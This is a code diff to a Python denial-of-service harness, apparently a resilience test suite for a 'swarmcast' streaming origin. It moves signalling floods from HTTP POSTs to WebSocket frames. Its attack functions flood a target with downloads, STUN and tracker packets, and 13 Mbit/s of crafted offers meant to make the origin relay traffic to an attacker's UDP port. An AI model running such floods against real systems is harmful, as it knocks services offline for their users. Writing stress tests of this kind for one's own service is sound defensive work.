@@ -10,16 +10,11 @@ from collections import Counter
 import network
 
 from . import attack, understood
-from .browser import SIGNALLING_PATH, first_request, signalling_body, stun_request
+from .browser import first_request, frames, open_websocket, stun_request
 
 DOWNLOAD = b"GET /swarmcast.wasm HTTP/1.1\r\nHost: x\r\n\r\n"
 SMALL_WINDOW = [(socket.SOL_SOCKET, socket.SO_RCVBUF, 1024)]
 SYN, ACK = 0x02, 0x10
-
-
-def post(messages):
-    body = signalling_body(messages)
-    return f"POST {SIGNALLING_PATH} HTTP/1.1\r\nHost: x\r\nContent-Length: {len(body)}\r\n\r\n".encode() + body
 
 
 class Load:
@@ -49,7 +44,7 @@ class Load:
 
         self.start(repeat, count)
 
-    async def fetch(self, request, address=None, options=(), stall_until=0, again=False):
+    async def fetch(self, request, address=None, options=(), stall_until=0, again=None):
         with socket.socket() as tcp:
             tcp.setblocking(False)
             for option in options:
@@ -65,9 +60,10 @@ class Load:
                     tcp.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1 << 20)
                     tcp.setsockopt(socket.IPPROTO_TCP, socket.TCP_WINDOW_CLAMP, 1 << 20)
                 while data := await self.loop.sock_recv(tcp, 1 << 16):
-                    self.seen["downloads" if request.startswith(b"GET") else "posts"] += data.count(b"HTTP/1.1 200")
+                    self.seen["downloads"] += data.count(b"HTTP/1.1 200")
                     if again:
-                        await self.loop.sock_sendall(tcp, request)
+                        self.seen["WebSocket replies"] += not data.startswith(b"HTTP")
+                        await self.loop.sock_sendall(tcp, again)
             except OSError:
                 await asyncio.sleep(0.05)
 
@@ -112,34 +108,35 @@ def every_service(target):
     # A port that keeps asking is taken for a keepalive, so each is used only briefly.
     ports = [load.udp(lambda _: "STUN replies") for _ in range(64)]
     load.over_and_over(20, lambda: load.fetch(DOWNLOAD))
-    load.over_and_over(20, lambda: load.fetch(post([]) * 20, again=True))
+    load.over_and_over(20, lambda: load.fetch(open_websocket(), again=frames([request] * 20)))
     load.at_rate(6500, lambda: ports[int(target.time_left() * 2) % 64].sendto(stun_request(), target.origin))
     load.at_rate(5000, lambda: tracker.sendto(request, target.origin))
-    return load.finish("downloads", "posts", "STUN replies", "tracker replies")
+    return load.finish("downloads", "WebSocket replies", "STUN replies", "tracker replies")
 
 
 @attack()
 def relayed_signals(target):
-    "Posts 13 Mbit/s of offers, for the origin to pass on to the attacker's own UDP port."
+    "Sends 13 Mbit/s of offers, for the origin to pass on to the attacker's own UDP port."
     load, request, text = Load(target), first_request(target), b"\x40" + b"a" * 64
     udp = load.udp(lambda datagram: "relayed offers" if text in datagram else "tracker replies")
     address = b"\4" + socket.inet_aton(target.source) + struct.pack(">H", udp.getsockname()[1])
-    offers = post([b"\x0f\x02" + address + bytes(40) + text * 2 + (text + b"\0\1") * 4] * 32)
+    offers = frames([b"\x0f\x02" + address + bytes(40) + text * 2 + (text + b"\0\1") * 4] * 32)
     # The origin relays only to addresses that it has written to.
     load.at_rate(2, lambda: udp.sendto(request, target.origin))
     turns = asyncio.Semaphore(0)
     load.at_rate(13e6 / 8 / len(offers), turns.release)
 
-    async def keep_posting():
+    async def keep_sending():
         try:
             _, writer = await asyncio.open_connection(*target.origin)
+            writer.write(open_websocket())
             while await turns.acquire():
                 writer.write(offers)
                 await writer.drain()
         except OSError:
             await asyncio.sleep(0.05)
 
-    load.over_and_over(16, keep_posting)
+    load.over_and_over(16, keep_sending)
     return load.finish("relayed offers")
 
 
